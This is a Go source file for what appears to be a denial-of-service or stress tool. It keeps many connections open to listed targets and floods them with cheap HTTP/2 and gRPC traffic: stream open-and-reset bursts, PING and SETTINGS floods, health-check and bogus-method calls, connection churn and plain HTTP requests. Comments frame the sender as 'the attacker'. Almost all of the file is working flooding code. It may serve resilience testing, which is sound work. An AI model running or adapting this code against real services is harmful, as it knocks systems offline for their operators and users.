//go:build linux

package main

import (
	"bufio"
	"bytes"
	"context"
	"io"
	"net"
	"strings"
	"sync"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

// A wire is one connection, on which the attacker writes without waiting for any answer.
type wire struct {
	*http2.Framer
	out     *bufio.Writer
	encoder *hpack.Encoder
	headers bytes.Buffer
	stream  uint32
}

// noises each write one thing that costs the attacker next to nothing, and that any node takes.
var noises = map[string]func(*wire) error{
	"resets": func(w *wire) error {
		w.open("/grpc.health.v1.Health/Watch")
		return w.WriteRSTStream(w.stream, http2.ErrCodeCancel)
	},
	"health":   func(w *wire) error { return w.call("/grpc.health.v1.Health/Check") },
	"refused":  func(w *wire) error { return w.call("/no.such/Method") },
	"pings":    func(w *wire) error { return w.WritePing(false, [8]byte{}) },
	"settings": func(w *wire) error { return w.WriteSettings() },
	// Opens a connection, makes one call, and hangs up.
	"connections": func(w *wire) error {
		_, _ = w.call("/grpc.health.v1.Health/Check"), w.out.Flush()
		return io.EOF
	},
	"http": func(w *wire) error {
		_, err := w.out.WriteString("GET /healthz HTTP/1.1\r\nHost: localhost\r\n\r\n")
		return err
	},
}

// open leaves any error to the next write.
func (w *wire) open(method string) {
	w.headers.Reset()
	for _, h := range [][2]string{{":method", "POST"}, {":scheme", "http"}, {":path", method}, {":authority", "localhost"}, {"content-type", "application/grpc"}} {
		check(w.encoder.WriteField(hpack.HeaderField{Name: h[0], Value: h[1]}))
	}
	w.stream = (w.stream + 1) | 1
	_ = w.WriteHeaders(http2.HeadersFrameParam{StreamID: w.stream, BlockFragment: w.headers.Bytes(), EndHeaders: true})
}

func (w *wire) call(method string) error {
	w.open(method)
	_ = w.WriteWindowUpdate(0, 16) // For the reply.
	return w.WriteData(w.stream, true, make([]byte, 5))
}

// makeNoise keeps -conns connections to each target, and opens another for each that ends.
func makeNoise(ctx context.Context) {
	var wg sync.WaitGroup
	for address := range strings.SplitSeq(*targets, ",") {
		for range *conns {
			wg.Go(func() {
				for ctx.Err() == nil {
					makeNoiseOnce(ctx, address)
				}
			})
		}
	}
	wg.Wait()
}

func makeNoiseOnce(ctx context.Context, address string) {
	conn, err := (&net.Dialer{}).DialContext(ctx, "tcp", address)
	if err != nil {
		return
	}
	defer conn.Close()
	check(conn.(*net.TCPConn).SetLinger(0)) // Or the machine would run out of ports.
	defer context.AfterFunc(ctx, func() { conn.Close() })()
	go func() { _, _ = io.Copy(io.Discard, conn) }()
	w := &wire{out: bufio.NewWriter(conn)}
	w.Framer, w.encoder = http2.NewFramer(w.out, nil), hpack.NewEncoder(&w.headers)
	if *attack != "http" {
		_, _ = w.out.WriteString(http2.ClientPreface)
		err = w.WriteSettings()
	}
	for err == nil {
		err = noises[*attack](w)
	}
}
